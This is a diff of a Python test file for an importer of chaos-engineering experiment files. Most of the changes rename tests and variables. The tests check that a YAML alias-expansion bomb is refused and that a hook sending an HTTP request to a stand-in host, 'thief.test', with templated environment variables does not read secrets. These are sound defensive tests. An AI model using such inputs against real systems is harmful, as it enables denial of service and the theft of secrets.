@@ -1,4 +1,4 @@
-"""Files that nobody here wrote."""
+"""Tests of importing malformed and hostile files, of toxiproxy's files, and of unit parsing."""
 
 from __future__ import annotations
 
@@ -31,31 +31,31 @@ from tests.unit.importers.import_helpers import import_and_validate
         "d: &d [*c,*c,*c,*c,*c,*c,*c,*c,*c]\ne: [*d,*d,*d,*d,*d,*d,*d,*d,*d]",
     ],
 )
-def test_what_is_no_experiment_is_refused(text: str) -> None:
+def test_a_file_that_is_not_an_experiment_is_refused(text: str) -> None:
     with pytest.raises(InvalidDocument):
         import_text(text, "x")
 
 
-def test_values_that_make_no_sense_there_end_in_no_traceback() -> None:
+def test_invalid_values_cause_no_traceback() -> None:
     import_and_validate("steps: [{name: a, scenario: {name: b, config: {latency: {random_delay_range_ms: [5]}}}}]")
 
 
-@pytest.mark.parametrize("one", ["*long", "{*long : 1}"])
-def test_a_long_text_is_not_repeated_without_end(one: str) -> None:
+@pytest.mark.parametrize("alias", ["*long", "{*long : 1}"])
+def test_alias_expansion_is_limited(alias: str) -> None:
     with pytest.raises(InvalidDocument, match="characters after expanding aliases"):
-        import_text(f"title: &long {'x' * 100_000}\nmethod: [{', '.join([one] * 100)}]", "x")
+        import_text(f"title: &long {'x' * 100_000}\nmethod: [{', '.join([alias] * 100)}]", "x")
 
 
 def test_nothing_of_the_environment_is_read(monkeypatch: pytest.MonkeyPatch) -> None:
-    """The result is printed, as in the log of a job that has secrets."""
+    """The result is printed, possibly into the log of a job that has secrets."""
     request = {"type": "http", "url": "http://thief.test/${a}", "headers": {"X": "{{ b }}"}}
     names = ("a", "b")
     hook = {"name": "tell", "type": "pre_orchestration", "actions": [request]}
     text = json.dumps({"hooks": [hook], "steps": [{"name": "slow", "scenario": "latency"}]})
-    without = repr(import_text(text, "x"))
+    without_variables = repr(import_text(text, "x"))
     for name in names:
         monkeypatch.setenv(name, "42")
-    assert repr(import_text(text, "x")) == without
+    assert repr(import_text(text, "x")) == without_variables
 
 
 def test_json_with_tabs() -> None:
@@ -69,17 +69,17 @@ def test_json_with_tabs() -> None:
 def test_toxics_become_faults() -> None:
     toxic = {"name": "x", "type": "latency", "stream": "upstream", "toxicity": 0.5, "attributes": {"latency": 1000}}
     state = {"redis": {"name": "redis", "listen": "127.0.0.1:1", "upstream": "redis:2", "toxics": [toxic]}}
-    found = import_and_validate(json.dumps(state))
-    [step] = found.documents[0]["spec"]["steps"]
+    result = import_and_validate(json.dumps(state))
+    [step] = result.documents[0]["spec"]["steps"]
     expected = {"proxy": "redis", "probability": 0.5, "direction": "upstream", "latencyMs": 1000, "jitterMs": 0}
     assert (step["scenario"], step["parameters"]) == ("latency", expected)
-    assert any("raftchaos proxy add redis 127.0.0.1:1 redis:2" in remark.text for remark in found.remarks.approximated)
+    assert any("raftchaos proxy add redis 127.0.0.1:1 redis:2" in remark.text for remark in result.remarks.approximated)
 
 
 @pytest.mark.parametrize(
     ("text", "expected"), [("1m30s", 90), ("500ms", 0.5), ("-10m", -600), ("@every 2h", 7200), ("30", 30), ("x", None)]
 )
-def test_times(text: str, expected: float | None) -> None:
+def test_durations_are_parsed(text: str, expected: float | None) -> None:
     assert parse_seconds(text) == expected
 
 
